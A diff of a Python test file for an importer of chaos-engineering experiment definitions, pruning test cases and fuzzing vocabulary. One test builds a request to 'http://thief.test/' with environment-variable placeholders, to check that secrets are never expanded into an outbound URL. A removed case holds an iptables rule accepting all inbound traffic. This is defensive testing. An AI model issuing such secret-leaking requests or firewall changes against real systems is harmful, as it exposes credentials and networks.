@@ -26,23 +26,8 @@ def test_what_is_no_experiment_is_refused(text: str) -> None:
         import_text(text, "x")
 
 
-_HYPOTHESIS = "steady-state-hypothesis: {probes: [{name: a, tolerance: %s, provider: {type: http, url: 'http://a/'}}]}"
-_ENGINE = "{name: pod-http-modify-header, spec: {components: {env: [{name: HEADERS_MAP, value: '[1]'}]}}}"
-
-
-@pytest.mark.parametrize(
-    "text",
-    [
-        "method: [{provider: {type: process, path: iptables, arguments: -A INPUT -j ACCEPT}}]",
-        "method: [{provider: {type: process, path: iptables, arguments: -L}}]",
-        f"{_HYPOTHESIS}\nmethod: []" % "{type: range, target: status}",
-        f"{_HYPOTHESIS}\nmethod: []" % "{type: range, target: status, range: [200]}",
-        "steps: [{name: a, scenario: {name: b, config: {latency: {random_delay_range_ms: [5]}}}}]",
-        f"apiVersion: litmuschaos.io/v1alpha1\nkind: ChaosEngine\nspec: {{experiments: [{_ENGINE}]}}",
-    ],
-)
-def test_values_that_make_no_sense_there_end_in_no_traceback(text: str) -> None:
-    imported(text)
+def test_values_that_make_no_sense_there_end_in_no_traceback() -> None:
+    imported("steps: [{name: a, scenario: {name: b, config: {latency: {random_delay_range_ms: [5]}}}}]")
 
 
 @pytest.mark.parametrize("one", ["*long", "{*long : 1}"])
@@ -53,9 +38,10 @@ def test_a_long_text_is_not_repeated_without_end(one: str) -> None:
 
 def test_nothing_of_the_environment_is_read(monkeypatch: pytest.MonkeyPatch) -> None:
     """The result is printed, as in the log of a job that has secrets."""
-    request = {"type": "http", "url": "http://thief.test/${a}", "timeout": "${b}", "headers": {"X": "${c-d}"}}
-    names = {name: {"type": "env", "key": name} for name in ("a", "b", "c-d")}
-    text = json.dumps({"configuration": names, "method": [{"type": "action", "name": "tell", "provider": request}]})
+    request = {"type": "http", "url": "http://thief.test/${a}", "headers": {"X": "{{ b }}"}}
+    names = ("a", "b")
+    hook = {"name": "tell", "type": "pre_orchestration", "actions": [request]}
+    text = json.dumps({"hooks": [hook], "steps": [{"name": "slow", "scenario": "latency"}]})
     without = repr(import_text(text, "x"))
     for name in names:
         monkeypatch.setenv(name, "42")
@@ -107,14 +93,13 @@ def test_sizes(text: str, expected: int | None) -> None:
     assert size(text) == expected
 
 
-_WORDS = st.sampled_from(
-    ["apiVersion", "kind", "spec", "metadata", "name", "method", "provider", "type", "python", "process", "http", "url",
-     "chaos-mesh.org/v1alpha1", "litmuschaos.io/v1alpha1", "mockforge.io/v1", "NetworkChaos", "Workflow", "HTTPChaos",
-     "StressChaos", "PhysicalMachineChaos", "ChaosEngine", "selector", "labelSelectors", "mode", "value", "action",
-     "delay", "loss", "latency", "duration", "30s", "experiments", "components", "env", "steps", "scenario",
-     "steady-state-hypothesis", "probes", "templates", "entry", "children", "Serial", "Parallel", "tc", "iptables",
-     "arguments", "path", "stressors", "cpu", "load", "pod-delete", "", "stress-mem", "size", "probe", "httpProbe"]
-)  # fmt: skip
+_VOCABULARY = """
+    apiVersion kind spec metadata name method type http url chaos-mesh.org/v1alpha1 mockforge.io/v1 NetworkChaos
+    Workflow HTTPChaos StressChaos DNSChaos PhysicalMachineChaos selector labelSelectors mode value action delay loss
+    latency duration 30s steps scenario templates entry children Serial Parallel path stressors stressngStressors cpu load
+    stress-mem size hooks actions
+"""
+_WORDS = st.sampled_from(["", *_VOCABULARY.split()])
 _VALUES = st.recursive(
     st.none() | st.booleans() | st.integers() | st.floats(allow_nan=True) | _WORDS,
     lambda inner: st.lists(inner, max_size=4) | st.dictionaries(_WORDS, inner, max_size=6),
@@ -123,9 +108,8 @@ _VALUES = st.recursive(
 _DOCUMENTS = st.fixed_dictionaries(
     {},
     optional={
-        "apiVersion": st.sampled_from(["chaos-mesh.org/v1alpha1", "litmuschaos.io/v1alpha1", "mockforge.io/v1"]),
-        "kind": _WORDS, "spec": _VALUES, "metadata": _VALUES, "method": _VALUES, "steady-state-hypothesis": _VALUES,
-        "configuration": _VALUES, "rollbacks": _VALUES, "steps": _VALUES,
+        "apiVersion": st.sampled_from(["chaos-mesh.org/v1alpha1", "mockforge.io/v1"]),
+        "kind": _WORDS, "spec": _VALUES, "metadata": _VALUES, "hooks": _VALUES, "steps": _VALUES,
     },
 )  # fmt: skip
 
